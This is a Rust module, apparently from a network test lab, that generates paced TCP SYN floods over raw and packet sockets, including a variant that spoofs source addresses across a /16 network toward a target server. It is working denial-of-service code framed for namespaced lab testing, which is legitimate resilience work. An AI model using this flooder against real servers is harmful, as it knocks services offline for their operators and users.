//! Generates a flood of unanswered SYNs, bypassing the host's TCP stack.

use std::io;
use std::net::{Ipv4Addr, SocketAddrV4};
use std::sync::Arc;
use std::sync::atomic::{AtomicU64, Ordering};
use std::time::{Duration, Instant};

use etherparse::PacketBuilder;
use socket2::{Domain, Protocol, Socket, Type};

use super::{PacketSocket, TrafficThreads};
use crate::LabError;
use crate::sys::Netns;

/// Interval between bursts.
const BURST_INTERVAL: Duration = Duration::from_millis(10);
/// Number of source ports and of destination ports, starting at 1024.
const PORT_COUNT: u64 = 60_000;

/// A SYN flood that runs until dropped.
#[derive(Debug)]
pub struct Flood {
    syns_per_s: Arc<AtomicU64>,
    _threads: TrafficThreads,
}

impl Flood {
    /// Starts sending `syns_per_s` SYNs per second to the MAC address `gateway_mac`, each for a new connection. `addresses`
    /// holds the source and destination addresses, neither of which should belong to a real host.
    pub fn start(
        host: &Netns,
        ifname: &str,
        gateway_mac: [u8; 6],
        addresses: [Ipv4Addr; 2],
        syns_per_s: u64,
    ) -> Result<Flood, LabError> {
        let socket: PacketSocket = PacketSocket::open_sender(host, ifname)?;
        Flood::start_paced(host, syns_per_s, move |number| send_syn(&socket, gateway_mac, addresses, number))
    }

    /// Starts sending `syns_per_s` SYNs per second to `server`, from all the addresses of the /16 network
    /// `source_network` in turn. The SYNs follow the host's routes, so the flood continues after a failover.
    pub fn start_spoofed(
        host: &Netns,
        source_network: Ipv4Addr,
        server: SocketAddrV4,
        syns_per_s: u64,
    ) -> Result<Flood, LabError> {
        let protocol: Protocol = Protocol::from(nix::libc::IPPROTO_RAW);
        let socket: Socket = host
            .run(|| Socket::new(Domain::IPV4, Type::RAW.nonblocking(), Some(protocol)))?
            .map_err(|error| LabError::system("open a raw socket", error))?;
        Flood::start_paced(host, syns_per_s, move |number| {
            send_spoofed_syn(&socket, source_network, server, number)
        })
    }

    /// Calls `send` with consecutive numbers, `syns_per_s` times per second.
    fn start_paced(
        host: &Netns,
        syns_per_s: u64,
        send: impl Fn(u64) -> io::Result<()> + Send + 'static,
    ) -> Result<Flood, LabError> {
        let syns_per_s = Arc::new(AtomicU64::new(syns_per_s));
        let (rate, mut threads) = (syns_per_s.clone(), TrafficThreads::default());
        threads.spawn(
            host,
            || Ok(()),
            move |(), stop| {
                let (mut sent, mut syns_due, mut last_burst) = (0, 0.0, Instant::now());
                while !stop.load(Ordering::Relaxed) {
                    std::thread::sleep(BURST_INTERVAL);
                    // After a machine stall, catch up on at most 100 ms of packets.
                    syns_due +=
                        last_burst.elapsed().as_secs_f64().min(0.1) * rate.load(Ordering::Relaxed) as f64;
                    last_burst = Instant::now();
                    for _ in 0..syns_due as u64 {
                        sent += 1;
                        // Drops from a full queue are normal in a flood.
                        let _ = send(sent);
                    }
                    syns_due = syns_due.fract();
                }
            },
        )?;
        Ok(Flood { syns_per_s, _threads: threads })
    }

    /// Changes the rate, in SYNs per second.
    pub fn set_rate(&self, syns_per_s: u64) {
        self.syns_per_s.store(syns_per_s, Ordering::Relaxed);
    }
}

fn send_syn(
    socket: &PacketSocket,
    gateway_mac: [u8; 6],
    addresses: [Ipv4Addr; 2],
    number: u64,
) -> io::Result<()> {
    let [source, destination] =
        [number % PORT_COUNT, number / PORT_COUNT % PORT_COUNT].map(|port| 1024 + port as u16);
    let frame = PacketBuilder::ethernet2(socket.mac(), gateway_mac)
        .ipv4(addresses[0].octets(), addresses[1].octets(), 64)
        .tcp(source, destination, 1, 1_000)
        .syn();
    let mut bytes = Vec::with_capacity(64);
    frame.write(&mut bytes, &[]).map_err(io::Error::other)?;
    socket.send(&bytes)
}

fn send_spoofed_syn(
    socket: &Socket,
    source_network: Ipv4Addr,
    server: SocketAddrV4,
    number: u64,
) -> io::Result<()> {
    let source: Ipv4Addr = Ipv4Addr::from_bits(source_network.to_bits() | u32::from(number as u16));
    let source_port: u16 = 1024 + (number % PORT_COUNT) as u16;
    let mut bytes: Vec<u8> = Vec::with_capacity(40);
    PacketBuilder::ipv4(source.octets(), server.ip().octets(), 64)
        .tcp(source_port, server.port(), 1, 1_000)
        .syn()
        .write(&mut bytes, &[])
        .map_err(io::Error::other)?;
    socket.send_to(&bytes, &server.into()).map(drop)
}
